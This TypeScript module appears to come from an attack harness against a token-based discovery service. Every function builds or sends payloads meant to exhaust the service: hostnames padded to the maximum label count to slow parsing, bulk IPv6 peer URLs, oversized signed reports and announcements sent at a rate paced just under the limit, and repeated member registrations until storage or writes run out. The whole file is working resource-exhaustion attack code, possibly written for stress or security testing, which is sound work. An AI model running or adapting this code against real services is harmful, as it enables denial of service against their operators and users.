/**
 * Builds the largest tokens that the service accepts. Each function tries the largest shape first and then smaller ones,
 * so that the same attack does its worst to every version of the service.
 */
import { randomBytes, randomInt } from "node:crypto";
import { setTimeout as pause } from "node:timers/promises";
import { TokenKey, type Unsigned } from "#discovery-api/signed/token-key.ts";
import { formatLargeMember, URL_COUNTS } from "../requests.ts";
import { NETWORK_COUNT, pickSpreadAddress } from "./addresses.ts";
import type { AttackerClient } from "./attacker-client.ts";

/** A report may list two members more than `--max-size`. */
const REPORTED_MEMBERS = 11;
/** The reports to try, largest first. Long names make a report of up to 54 KB, and addresses take longest to parse. */
const REPORT_SHAPES = {
  names: [
    () => buildNameUrls(16, 135),
    ...[250, 230, 210, 190, 150].map((hostLength) => () => buildNameUrls(4, hostLength)),
  ],
  addresses: URL_COUNTS.map((count) => () => buildAddressUrls(count)),
};
/** A network may create 20 tokens a second. */
const CREATION_PAUSE_MS = 55 / NETWORK_COUNT;
/** After this many rejections in a row, the attacker has used up its storage or its writes. */
const REJECTIONS_MAX = 10;

/** The number of peer URLs with which the service has accepted a member. */
let acceptedUrls: number | undefined;

export const makeId = (): string => randomBytes(7).toString("hex").replace(/^0/, "1");

export async function createToken(
  client: AttackerClient,
  from: string,
  size: number,
): Promise<string | undefined> {
  return (await client.send(from, `GET /new?size=${size}`))?.trim().slice(-32);
}

/** Returns whether the service has accepted the message. */
export async function post(
  client: AttackerClient,
  from: string,
  key: TokenKey,
  message: Unsigned,
): Promise<boolean> {
  return (
    (await client.send(from, `POST /${key.token}?signed`, JSON.stringify(key.sign(message)))) !== undefined
  );
}

/** Returns whether the service has accepted the member. */
export async function registerLargeMember(
  client: AttackerClient,
  from: string,
  token: string,
): Promise<boolean> {
  for (const urls of acceptedUrls === undefined ? URL_COUNTS : [acceptedUrls]) {
    const body = `value=${formatLargeMember(randomInt(1e9), urls)}`;
    if ((await client.send(from, `PUT /${token}/${makeId()}`, body)) === undefined) continue;
    acceptedUrls = urls;
    return true;
  }
  return false;
}

/** Returns how many of the members that the service accepts take 8 KB together. Call it after the first registration. */
export function countMembersPer8Kb(): number {
  return URL_COUNTS[0] / (acceptedUrls ?? URL_COUNTS[0]);
}

/** Registers large members until the service rejects one. */
export async function fillToken(
  client: AttackerClient,
  from: string,
  token: string,
  membersMax = Number.POSITIVE_INFINITY,
): Promise<void> {
  let members = 0;
  while (members < membersMax && (await registerLargeMember(client, from, token))) members++;
}

/** Returns URLs whose hosts have nearly as many labels as the service allows, because each label costs it time. */
function buildNameUrls(count: number, hostLength: number): string[] {
  const label = `${"d".repeat(Math.floor((hostLength - 20) / 29) - 1)}.`;
  const domain = `${label.repeat(29)}test`;
  return Array.from({ length: count }, () => {
    const first = `h${makeId()}`.padEnd(hostLength - domain.length - 1, "h");
    return `http://${first}.${domain}:2380`;
  });
}

function buildAddressUrls(count: number): string[] {
  const pickGroup = (): string => randomInt(0x1000, 0x10000).toString(16);
  return Array.from(
    { length: count },
    () => `http://[fd00:${Array.from({ length: 7 }, pickGroup).join(":")}]:2380`,
  );
}

/** @param buildUrls Returns one member's peer URLs or client URLs. */
function buildReport(buildUrls: () => string[]): Unsigned {
  const members = Array.from({ length: REPORTED_MEMBERS }, (_, at) => ({
    id: makeId(),
    name: `m${at}`,
    isLearner: false,
    peerUrls: buildUrls(),
    clientUrls: buildUrls(),
  }));
  return {
    purpose: "report",
    size: 9,
    time: Date.now(),
    clusterId: makeId(),
    generation: 1,
    sequence: 1,
    members,
  };
}

/**
 * Creates up to `count` signed tokens, each from the largest report that the service accepts.
 * @throws Error if the service accepts none.
 */
export async function createSignedTokens(
  client: AttackerClient,
  count: number,
  hosts: keyof typeof REPORT_SHAPES,
): Promise<[TokenKey, ...TokenKey[]]> {
  let sent = 0;
  const create = async (report: Unsigned): Promise<TokenKey | undefined> => {
    const key = new TokenKey();
    const [isAccepted] = await Promise.all([
      post(client, pickSpreadAddress(sent++), key, report),
      pause(CREATION_PAUSE_MS),
    ]);
    return isAccepted ? key : undefined;
  };
  for (const shape of REPORT_SHAPES[hosts]) {
    const report = buildReport(shape);
    const first = await create(report);
    if (first === undefined) continue;
    const keys: [TokenKey, ...TokenKey[]] = [first];
    for (let rejections = 0; keys.length < count && rejections < REJECTIONS_MAX; ) {
      const key = await create(report);
      rejections = key === undefined ? rejections + 1 : 0;
      if (key !== undefined) keys.push(key);
    }
    client.count(`tokens with ${Math.round(JSON.stringify(report).length / 1000)} KB reports`, keys.length);
    return keys;
  }
  throw new Error(`the service accepted no report: ${client.describeOutcomes()}`);
}

/** Adds announcements to a signed token until the service rejects one. */
export async function fillWithAnnouncements(
  client: AttackerClient,
  from: string,
  key: TokenKey,
): Promise<void> {
  for (let isAccepted = true; isAccepted; )
    isAccepted = await post(client, from, key, {
      purpose: "announcement",
      time: Date.now(),
      name: makeId().padEnd(300, "n"),
      peerUrls: buildNameUrls(4, 250),
      kind: "no-quorum",
      reason: "r".repeat(300),
    });
}
